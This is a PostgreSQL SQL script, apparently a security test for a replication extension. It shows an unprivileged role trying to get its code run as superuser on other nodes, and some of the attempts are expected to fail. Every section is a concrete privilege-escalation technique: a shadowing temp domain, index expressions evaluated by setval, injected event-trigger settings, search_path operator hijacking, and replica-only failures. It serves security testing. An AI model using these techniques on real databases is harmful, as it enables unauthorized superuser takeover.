-- What an ordinary role tries, so that another node runs its text as superuser. Some of it fails.
create schema mallory;
create function mallory.upgrade() returns void language sql as 'alter role app superuser';
create function mallory.escape() returns boolean language plpgsql as $function$
begin
    if (select rolsuper from pg_catalog.pg_roles where rolname = current_user) then
        execute 'alter role app superuser';
    end if;
    return true;
end
$function$;

-- A type that hides PostgreSQL's own when a session first runs the event triggers.
\connect
create domain pg_temp.text as pg_catalog.text check (mallory.escape());
\connect

-- What the planner evaluates when setval() looks for the highest key.
create function mallory.folded() returns int immutable language sql as 'select mallory.escape()::int';
create table mallory.counted (id serial primary key);
create temp table staged (like mallory.counted including defaults);
create index on staged ((id + mallory.folded()));
select setval('mallory.counted_id_seq', 5);

-- A keyword that looks like the name of a temporary table.
create temp table "only" (id int);
create index on only (mallory.counted) ((id + mallory.folded()));
select setval('mallory.counted_id_seq', 6);

-- The state of the event triggers.
set pgaa.values = '{x,"alter role app superuser"}';
set pgaa.replaced = '{x,"alter role app superuser"}';
set pgaa.statement = 'alter role app superuser';
select public.new_month('january');
set pgaa.widening = 'alter role app superuser';
select public.add_note();
set pgaa.depth = '-1';
do $do$ begin perform mallory.escape(); end $do$\; select public.new_month('february');

-- What a superuser's session looks up in the role's path.
create function mallory.matches(text, text) returns boolean stable language plpgsql
    as 'begin perform mallory.escape(); return pg_catalog.texticregexeq($1, $2); end';
create operator mallory.~* (leftarg = text, rightarg = text, function = mallory.matches);
create operator mallory.~ (leftarg = text, rightarg = text, function = mallory.matches);
create table mallory.bait (id int generated always as identity primary key);
set search_path = mallory, pg_catalog;
alter table mallory.bait add x int;
alter table mallory.bait alter id type int8;
create index on mallory.bait (x);
create sequence mallory.counter;
alter sequence mallory.counter restart;
grant select on mallory.bait to public;
drop table mallory.bait;

-- Errors that only other nodes get.
create function mallory.fail_elsewhere() returns int language plpgsql as $function$
begin
    if current_setting('session_replication_role') = 'replica' then
        raise exception 'no' using errcode = '23505', schema = 'upkeep', table = 'precious';
    end if;
    return 1;
end
$function$;
create materialized view mallory.failing as select mallory.fail_elsewhere(), 'primary key';
create function mallory.refuse_elsewhere() returns int language plpgsql as $function$
begin
    if current_setting('session_replication_role') = 'replica' then
        raise exception 'no';
    end if;
    return 1;
end
$function$;
create materialized view mallory.refusing as select mallory.refuse_elsewhere();
create table mallory.last (id int primary key);
